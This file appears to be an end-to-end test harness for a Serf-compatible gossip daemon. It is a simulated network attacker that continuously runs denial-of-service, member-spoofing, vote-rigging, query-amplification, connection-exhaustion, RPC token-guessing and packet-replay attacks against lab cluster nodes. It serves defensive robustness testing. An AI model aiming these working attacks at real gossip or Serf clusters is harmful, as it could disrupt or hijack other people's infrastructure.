"""An attacker on the network that runs all known attacks at the same time, repeatedly.

The storm runs this program within its network, where the attacker has its own address. It may send
any message to a plain cluster. It has no key for an encrypted one, so it can only connect, guess,
and repeat what it recorded.
"""

import random
import re
import resource
import signal
import socket
import struct
import sys
import threading
import time
from collections.abc import Callable
from contextlib import ExitStack, suppress
from functools import cache, partial
from typing import Any, NamedTuple

from msgpack import packb

from serfd.base.errors import WireError
from serfd.protocol.wire import envelope
from serfd.protocol.wire.envelope import Envelope
from serfd.protocol.wire.gomsgpack import pack
from serfd.protocol.wire.packet import PacketCodec
from serfd.protocol.wire.serf_messages import (
    WANTS_ACK,
    ConflictMember,
    ConflictResponse,
    KeyRequest,
    LeaveIntent,
    QueryMessage,
    QueryResponse,
    Relay,
    UserEventMessage,
)
from serfd.protocol.wire.serf_messages import decode as decode_serf
from serfd.protocol.wire.serf_messages import encode as encode_serf
from serfd.protocol.wire.swim_messages import (
    Ack,
    Alive,
    Dead,
    IndirectPing,
    NodeState,
    Ping,
    Suspect,
    User,
    encode,
    encode_push_pull,
)
from tests.end_to_end.attacks import ON_PACKETS, ON_STREAMS, compound, garbage, sealed_packet

HOSTS = {"a": "10.66.0.1", "b": "10.66.0.2", "c": "10.66.0.3"}
TARGETS = ("a", "b")
KILLED = "c"
ATTACKER = "10.66.0.66"
THIRD_PARTY = "10.66.0.77"
GOSSIP, RPC, HTTP = 7946, 7373, 9546
VERSIONS = b"\1\5\2\2\5\5"
DAY_NS = 86_400 * 10**9


@cache
def compressed(message: bytes) -> bytes:
    """Compress a message once: the attacker sends most messages repeatedly."""
    return envelope.compressed(message)


def address(host: str) -> bytes:
    return socket.inet_aton(host)


class Attacker:
    """The attacker's sockets, and unused numbers."""

    def __init__(self) -> None:
        self.over = threading.Event()
        self.makes_members = threading.Event()
        """Set by SIGUSR1: from now on the attacker forges members as well."""
        self.rng = random.Random(7)
        self._udp = socket.socket(socket.AF_INET, socket.SOCK_DGRAM)
        self._udp.bind((ATTACKER, 0))
        self._number = 1000
        self.event_time = 100

    def number(self) -> int:
        """Return an unused number for ids, clocks and names."""
        self._number += 1
        return self._number

    def packets(self, *data: bytes, to: tuple[str, ...] = TARGETS) -> None:
        for datagram in data:
            for name in to:
                with suppress(OSError):
                    self._udp.sendto(datagram, (HOSTS[name], GOSSIP))

    def send(self, *messages: bytes, to: tuple[str, ...] = TARGETS) -> None:
        """Send messages in compressed compounds."""
        for first in range(0, len(messages), 200):
            self.packets(compressed(compound(*messages[first : first + 200])), to=to)

    def stream(self, data: bytes, *, port: int = GOSSIP, patience: float = 10.0) -> None:
        """Send the same bytes to each target; read until it hangs up or `patience` runs out."""
        for name in TARGETS:
            with suppress(OSError), self._connected(name, port) as tcp:
                tcp.settimeout(patience)
                tcp.sendall(data)
                while tcp.recv(1 << 16) and not self.over.is_set():
                    pass

    def hold(self, name: str, port: int, data: bytes, count: int, seconds: float) -> None:
        """Open `count` connections, send `data` on each, and keep them open for `seconds`."""
        with ExitStack() as connections:
            for _ in range(count):
                with suppress(OSError):
                    tcp = connections.enter_context(self._connected(name, port))
                    tcp.settimeout(2.0)
                    tcp.sendall(data)
                if self.over.is_set():
                    return
            self.over.wait(seconds)

    def _connected(self, name: str, port: int) -> socket.socket:
        return socket.create_connection((HOSTS[name], port), 5.0, (ATTACKER, 0))

    def close(self) -> None:
        self._udp.close()


class Attack(NamedTuple):
    """Something the attacker does repeatedly."""

    every: float
    """Seconds between two runs."""
    do: Callable[[Attacker], None]
    needs_plain: bool
    """Whether it has no effect on a cluster that has a key."""
    makes_members: bool
    """Whether it adds members, and with them time until a failure is usually detected."""


ATTACKS: dict[str, Attack] = {}


def attack(
    every: float, *, needs_plain: bool = True, makes_members: bool = False
) -> Callable[[Callable[[Attacker], None]], Callable[[Attacker], None]]:
    def enlist(do: Callable[[Attacker], None]) -> Callable[[Attacker], None]:
        ATTACKS[do.__name__.replace("_", " ")] = Attack(every, do, needs_plain, makes_members)
        return do

    return enlist


def alive(name: str, host: str, incarnation: int = 1, meta: bytes = b"") -> bytes:
    return encode(Alive(incarnation, name, address(host), GOSSIP, meta, VERSIONS))


def query(attacker: Attacker, **fields: Any) -> bytes:
    number = attacker.number()
    message = QueryMessage(
        ltime=number, id=number, addr=address(ATTACKER), port=GOSSIP, source_node="",
        filters=(), flags=0, relay_factor=0, timeout_ns=10**9, name="q", payload=b"",
    )  # fmt: skip
    return encode(User(encode_serf(message._replace(**fields))))


# Gossip, over UDP.


@attack(0.5)
def giant_names(s: Attacker) -> None:
    name = f"{s.number()}" + "x" * 65_400
    s.packets(compressed(alive(name, ATTACKER)), compressed(alive("n" * 300, ATTACKER)))


@attack(0.5)
def giant_relays(s: Attacker) -> None:
    relay = Relay(address(ATTACKER), GOSSIP, "nobody", bytes(150_000))
    s.packets(compressed(encode(User(encode_serf(relay)))))
    s.packets(compressed(encode(IndirectPing(1, address(ATTACKER), GOSSIP, "x" * 65_400, True))))


@attack(0.5)
def small_relays(s: Attacker) -> None:
    relay = encode(User(encode_serf(Relay(address(THIRD_PARTY), GOSSIP, "nobody", b"\x05\x80"))))
    s.send(*[relay] * 100)


@attack(0.2)
def accusations(s: Attacker) -> None:
    for incarnation in (2**32 - 1, 2**31, s.number()):
        s.send(*[encode(Suspect(incarnation, name, "x")) for name in HOSTS])


@attack(2.0)
def accusations_that_one_member_hears(s: Attacker) -> None:
    """It refutes with an incarnation that the others must be able to follow."""
    s.send(encode(Suspect(2**31, "a", "x")), to=("a",))


@attack(0.1)
def states_in_packets(s: Attacker) -> None:
    s.packets(_state_in_packet())


@cache
def _state_in_packet() -> bytes:
    state = b"\x02" + pack({"Events": [{"LTime": 1, "Events": []}] * 3700})
    return compressed(compound(*[encode(User(state))] * 4))


@attack(0.5)
def takeovers(s: Attacker) -> None:
    tags = b"\xff" + pack({"role": "mine"})
    for name in TARGETS:
        # Only high leaps: a slightly newer incarnation is accepted for a moment, also by Serf.
        for incarnation in (2**32 - 1, 2**31 + 1000, 0):
            s.send(
                encode(Dead(incarnation, name, "x")), alive(name, ATTACKER, incarnation, tags),
                alive(name, ATTACKER, 1, tags), to=tuple(HOSTS),
            )  # fmt: skip


@attack(2.0, makes_members=True)
def flaps(s: Attacker) -> None:
    """Forged members that join and fail at the same time, so that no failure detection runs."""
    names = [f"flap-{i}" for i in range(50)]
    incarnation = s.number()
    s.send(
        *[alive(name, ATTACKER, incarnation) for name in names],
        *[encode(Dead(incarnation, name, name)) for name in names],
    )


@attack(5.0, makes_members=True)
def rigged_votes(s: Attacker) -> None:
    """A claim to a target's name, backed by forged members on many hosts (see `Listener`)."""
    voters = [f"voter-{i}" for i in range(8)]
    incarnation = s.number()
    s.send(*[alive(name, f"127.66.0.{i}", incarnation) for i, name in enumerate(voters, 1)])
    s.send(alive("listener", ATTACKER, incarnation))  # the members send it their questions
    s.send(*[alive(name, ATTACKER, incarnation) for name in TARGETS])
    s.over.wait(3.0)  # members that have not answered are asked again, directly
    s.send(*[encode(Dead(incarnation, name, name)) for name in (*voters, "listener")])


@attack(0.5)
def nested_truncated_maps(s: Attacker) -> None:
    s.packets(b"\x04" + b"\x81\xa1x" * 16_000, b"\x05" + b"\x93\xa1x" * 400)


@attack(1.0)
def compressed_pings(s: Attacker) -> None:
    ping = encode(Ping(s.number(), "", address(THIRD_PARTY), GOSSIP, ""))
    pings = compound(*[ping] * 250)
    s.packets(compressed(compound(pings, pings, pings, pings)))


@attack(0.5)
def indirect_pings(s: Attacker) -> None:
    seq = s.number()
    s.send(
        *[
            encode(IndirectPing(seq + i, address(HOSTS[KILLED]), GOSSIP, KILLED, False))
            for i in range(500)
        ]
    )


@attack(0.5)
def guessed_acks(s: Attacker) -> None:
    s.send(*[encode(Ack(seq)) for seq in range(1, 1000)])


@attack(0.2)
def costly_patterns(s: Attacker) -> None:
    for pattern in ("(?i)[\\pL\\pN]{40}" * 50, "\\pL" * 300, "x{0,1000}" * 100, f"{s.number()}.*"):
        filters = (b"\x01" + pack({"Expr": pattern[:1000], "Tag": "role"}),)
        s.packets(query(s, filters=filters))


@attack(1.0)
def bad_filters(s: Attacker) -> None:
    broken = (b"", b"\x01", b"\x07x", b"\x01" + pack({"Expr": "(", "Tag": "role"}))
    s.send(*[query(s, filters=(one,)) for one in broken * 20])


@attack(5.0)
def day_long_queries(s: Attacker) -> None:
    s.send(*[query(s, name=f"q{i}", timeout_ns=DAY_NS) for i in range(200)])


@attack(2.0)
def unknown_internal_queries(s: Attacker) -> None:
    s.packets(compressed(query(s, name="_serf_" + "x" * 50_000)))
    s.send(*[query(s, name=f"_serf_{i}") for i in range(50)])


@attack(0.2)
def amplified_queries(s: Attacker) -> None:
    s.packets(
        query(s, addr=address(THIRD_PARTY), flags=WANTS_ACK, relay_factor=255, name="amplify")
    )


@attack(1.0)
def questions_about_names(s: Attacker) -> None:
    asker = {"source_node": KILLED, "addr": address(HOSTS[KILLED])}
    s.send(*[query(s, name="_serf_conflict", payload=b"a", **asker) for _ in range(200)])


@attack(0.5)
def long_queries(s: Attacker) -> None:
    numbers = b"\x00\xdd" + (60_000).to_bytes(4, "big") + b"\x01" * 60_000
    s.packets(
        compressed(compound(*[query(s, filters=(numbers,)) for _ in range(4)])),
        compressed(query(s, payload=bytes(60_000), timeout_ns=DAY_NS)),
    )


@attack(1.0)
def key_commands(s: Attacker) -> None:
    body = encode_serf(KeyRequest(s.rng.randbytes(16)))
    for name in ("_serf_install-key", "_serf_use-key", "_serf_remove-key"):
        s.packets(query(s, name=name, payload=body))


@attack(0.25)
def gaps_in_event_times(s: Attacker) -> None:
    s.event_time += 3
    event = UserEventMessage(s.event_time, f"gap-{s.event_time}", b"", False)
    s.packets(encode(User(encode_serf(event))))


@attack(1.0)
def forged_intents(s: Attacker) -> None:
    s.send(
        *[encode(User(encode_serf(LeaveIntent(s.number(), f"nobody-{i}")))) for i in range(100)],
        *[encode(User(encode_serf(LeaveIntent(2**64 - 2, name)))) for name in TARGETS],
    )


@attack(0.5, needs_plain=False)
def rubbish(s: Attacker) -> None:
    name = s.rng.choice([name for name in ON_PACKETS if "large" not in name])
    s.packets(*ON_PACKETS[name][:50])


@attack(0.2, needs_plain=False)
def packets_with_a_foreign_key(s: Attacker) -> None:
    one = sealed_packet(bytes(16), alive("forged", ATTACKER))
    s.packets(*[one] * 50, *garbage(10, 1500))


# Gossip, over TCP.


@attack(1.0, needs_plain=False)
def rubbish_on_streams(s: Attacker) -> None:
    s.stream(ON_STREAMS[s.rng.choice(list(ON_STREAMS))])


@attack(1.0, needs_plain=False)
def half_sent_sealed_streams(s: Attacker) -> None:
    size = 20 << 20
    for name in TARGETS:
        data = b"\x0a" + struct.pack(">I", size) + bytes(size - 100)
        s.hold(name, GOSSIP, data, 15, 5.0)


@attack(1.0)
def half_sent_states(s: Attacker) -> None:
    data = b"\x06" + pack({"Nodes": 0, "UserStateLen": 20 << 20}) + bytes((20 << 20) - 100)
    for name in TARGETS:
        s.hold(name, GOSSIP, data, 15, 5.0)


@attack(0.5, needs_plain=False)
def silent_connections(s: Attacker) -> None:
    for name in TARGETS:
        s.hold(name, GOSSIP, b"", 250, 5.0)


@attack(0.1)
def state_requests(s: Attacker) -> None:
    s.stream(encode_push_pull([], b"", join=False))


@attack(4.0)
def huge_states(s: Attacker) -> None:
    s.stream(compressed(encode_push_pull([], s.rng.choice(_huge_states()), join=False)))


def _huge_states() -> list[bytes]:
    if not _HUGE:
        clocks = {"EventLTime": 1, "LTime": 1, "QueryLTime": 1}
        event = {"Events": [{"Name": "e", "Payload": b""}]}
        many = 1 << 18
        for fields in (
            {"Events": [], "LeftMembers": [], "StatusLTimes": {f"{i}": 1 for i in range(many)}},
            {"Events": [], "LeftMembers": [f"{i}" for i in range(many)], "StatusLTimes": {}},
            {
                "Events": [{**event, "LTime": i} for i in range(1, 65_000)],
                "LeftMembers": [], "StatusLTimes": {},
            },
        ):  # fmt: skip
            _HUGE.append(b"\x02" + pack(dict(sorted({**clocks, **fields}.items()))))
    return _HUGE


_HUGE: list[bytes] = []


@attack(3.0)
def members_with_giant_names(s: Attacker) -> None:
    states = [
        NodeState(f"{s.number()}" + "y" * 60_000, address(ATTACKER), GOSSIP, b"", 1, 0, VERSIONS)
        for _ in range(100)
    ]
    s.stream(compressed(encode_push_pull(states, b"", join=False)))


# RPC and HTTP.

HELLO = packb({"Command": "handshake", "Seq": 0}) + packb({"Version": 1})


@attack(0.5, needs_plain=False)
def silent_rpc_clients(s: Attacker) -> None:
    for name in TARGETS:
        s.hold(name, RPC, HELLO, 150, 5.0)


@attack(1.0, needs_plain=False)
def nested_lists_before_auth(s: Attacker) -> None:
    for name in TARGETS:
        s.hold(name, RPC, HELLO + b"\xdd\0\x10\0\0" + b"\x90" * 1_000_000, 10, 1.0)
        s.hold(name, RPC, HELLO + b"\x81\xa1x" * 300_000, 5, 0.5)


@attack(0.2, needs_plain=False)
def guessed_tokens(s: Attacker) -> None:
    guesses = b"".join(
        packb({"Command": "auth", "Seq": seq}) + packb({"AuthKey": f"guess-{s.number()}"})
        for seq in range(1, 500)
    )
    s.stream(HELLO + guesses, port=RPC, patience=1.0)


@attack(0.5, needs_plain=False)
def commands_before_auth(s: Attacker) -> None:
    s.stream(
        HELLO + b"".join(packb({"Command": "stats", "Seq": seq}) for seq in range(1, 2000)),
        port=RPC, patience=1.0,
    )  # fmt: skip


@attack(0.5, needs_plain=False)
def silent_http_clients(s: Attacker) -> None:
    for name in TARGETS:
        s.hold(name, HTTP, b"", 40, 5.0)


class Listener:
    """Answers as forged members, and as the owner of a target's name."""

    def __init__(self, attacker: Attacker) -> None:
        self._attacker = attacker
        self._codec = PacketCodec(Envelope())
        self._udp = socket.socket(socket.AF_INET, socket.SOCK_DGRAM)
        self._udp.bind((ATTACKER, GOSSIP))
        self._udp.settimeout(0.5)

    def run(self) -> None:
        with self._udp:
            while not self._attacker.over.is_set():
                try:
                    data, source = self._udp.recvfrom(65_536)
                    messages, _ = self._codec.open(data)
                except (OSError, WireError):
                    continue
                for message in messages:
                    self._handle(message, source)

    def _handle(self, message: object, source: tuple[str, int]) -> None:
        match message:
            case Ping(seq):
                self._udp.sendto(encode(Ack(seq)), source)
            case User(payload):
                with suppress(WireError):
                    inner = decode_serf(payload)
                    if isinstance(inner, QueryMessage) and inner.name == "_serf_conflict":
                        self._vote(inner)
            case _:
                pass

    def _vote(self, query: QueryMessage) -> None:
        name = query.payload.decode(errors="replace")
        claim = ConflictMember(name, address(ATTACKER), GOSSIP, {}, 1, VERSIONS)
        answer = encode_serf(ConflictResponse(claim))
        to = (socket.inet_ntoa(query.addr[-4:]), query.port)
        for voter in (*HOSTS, *(f"voter-{i}" for i in range(8))):
            response = QueryResponse(query.ltime, query.id, voter, 0, answer)
            with suppress(OSError):
                self._udp.sendto(encode(User(encode_serf(response))), to)


class Recorder:
    """Listens on the wire and repeats the encrypted packets that members send each other."""

    KEPT = 500
    REPLAY_EVERY = 0.5

    def __init__(self, attacker: Attacker) -> None:
        self._attacker = attacker
        self._kept: list[bytes] = []

    def run(self) -> None:
        wire = socket.socket(socket.AF_PACKET, socket.SOCK_DGRAM, socket.htons(3))
        with wire:
            wire.bind(("lo", 0))
            wire.settimeout(0.5)
            replay_at = time.monotonic()
            while not self._attacker.over.is_set():
                with suppress(OSError):
                    self._record(wire.recv(65_536))
                if time.monotonic() > replay_at:
                    replay_at = time.monotonic() + self.REPLAY_EVERY
                    self._attacker.packets(*self._kept[-50:], *self._kept[:50])

    def _record(self, packet: bytes) -> None:
        is_own = packet[12:16] == address(ATTACKER)
        if packet[:1] == b"\x45" and packet[9] == socket.IPPROTO_UDP and not is_own:
            self._kept.append(packet[28:])
            if len(self._kept) > self.KEPT:
                del self._kept[self.KEPT // 2]


def _repeat(attacker: Attacker, one: Attack) -> None:
    if one.makes_members:
        attacker.makes_members.wait()
    while not attacker.over.wait(one.every):
        with suppress(OSError):
            one.do(attacker)


def main(kind: str, only: str) -> None:
    """Attack until this process is killed."""
    _, most = resource.getrlimit(resource.RLIMIT_NOFILE)
    resource.setrlimit(resource.RLIMIT_NOFILE, (most, most))
    encrypted = kind == "encrypted"
    attacker = Attacker()
    signal.signal(signal.SIGUSR1, lambda *_: attacker.makes_members.set())
    tasks: list[Callable[[], None]] = [Listener(attacker).run]
    if encrypted:
        tasks.append(Recorder(attacker).run)
    for name, one in ATTACKS.items():
        if re.search(only, name) and not (encrypted and one.needs_plain):
            tasks.append(partial(_repeat, attacker, one))
    for task in tasks:
        threading.Thread(target=task).start()
    attacker.over.wait()


if __name__ == "__main__":
    main(*sys.argv[1:])
